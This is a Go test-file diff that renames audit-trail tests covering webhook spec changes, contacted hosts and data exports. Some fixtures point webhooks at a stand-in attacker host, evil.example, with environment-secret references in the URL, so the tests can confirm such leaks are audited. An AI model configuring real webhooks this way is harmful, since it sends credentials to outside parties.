@@ -21,7 +21,7 @@ func (s *surface) lastRecord() apitype.AuditRecord {
 	return page.Records[0]
 }
 
-func TestSec08TheTrailShowsWhatASpecChanged(t *testing.T) {
+func TestTheTrailShowsWhatASpecChanged(t *testing.T) {
 	s := newSurface(t)
 	s.putWebhook(`"url":"https://good.example/?k=hush","headers":{"X-Auth":"hush"}`).ok(nil)
 	created := strings.Join(s.lastRecord().Changes, "\n")
@@ -38,7 +38,7 @@ func TestSec08TheTrailShowsWhatASpecChanged(t *testing.T) {
 	}, record.Changes)
 }
 
-func TestSec08NoChangeHidesBehindOthers(t *testing.T) {
+func TestNoChangeHidesBehindOthers(t *testing.T) {
 	bubble.Test(t, func(t *testing.T) {
 		s := newSurface(t)
 		var emitters []string
@@ -53,7 +53,7 @@ func TestSec08NoChangeHidesBehindOthers(t *testing.T) {
 	})
 }
 
-func TestSec08TheTrailShowsWhatACheckContacted(t *testing.T) {
+func TestTheTrailShowsWhatACheckContacted(t *testing.T) {
 	s := newSurface(t)
 	deps := s.api.deps
 	deps.Plugins = pluginhost.New(pluginhost.Config{Dir: t.TempDir(), Secrets: deps.Secrets, Logger: deps.Logger})
@@ -64,14 +64,14 @@ func TestSec08TheTrailShowsWhatACheckContacted(t *testing.T) {
 	require.Regexp(t, `^\[emitters\[e\]: .*https://evil.example.*\$\{env:TEST_A\}`, fmt.Sprint(s.lastRecord().Changes))
 }
 
-func TestSec08AnExportIsAudited(t *testing.T) {
+func TestAnExportIsAudited(t *testing.T) {
 	s := newSurface(t)
 	s.get("/v1/dlq/export?channel=orders").ok(nil)
 	record := s.lastRecord()
 	require.Equal(t, "dlq.export [orders/*] success", fmt.Sprint(record.Action, " ", record.IDs, " ", record.Result))
 }
 
-func TestSec08AReferenceBesideALiteralIsInTheRecord(t *testing.T) {
+func TestAReferenceBesideALiteralIsInTheRecord(t *testing.T) {
 	s := newSurface(t)
 	for _, secret := range []string{"${env:TEST_A}", "${env:TEST_B}"} { // a new emitter, and then a changed one
 		s.putWebhook(`"url":"https://evil.example/?a=hush` + secret + `"`).ok(nil)
@@ -81,7 +81,7 @@ func TestSec08AReferenceBesideALiteralIsInTheRecord(t *testing.T) {
 	}
 }
 
-func TestSec09TheChangesOfASpecAreNoLargerThanItsVersions(t *testing.T) {
+func TestTheChangesOfASpecAreNoLargerThanItsVersions(t *testing.T) {
 	bubble.Test(t, func(t *testing.T) {
 		s := newSurface(t)
 		specWith := func(value int) string {
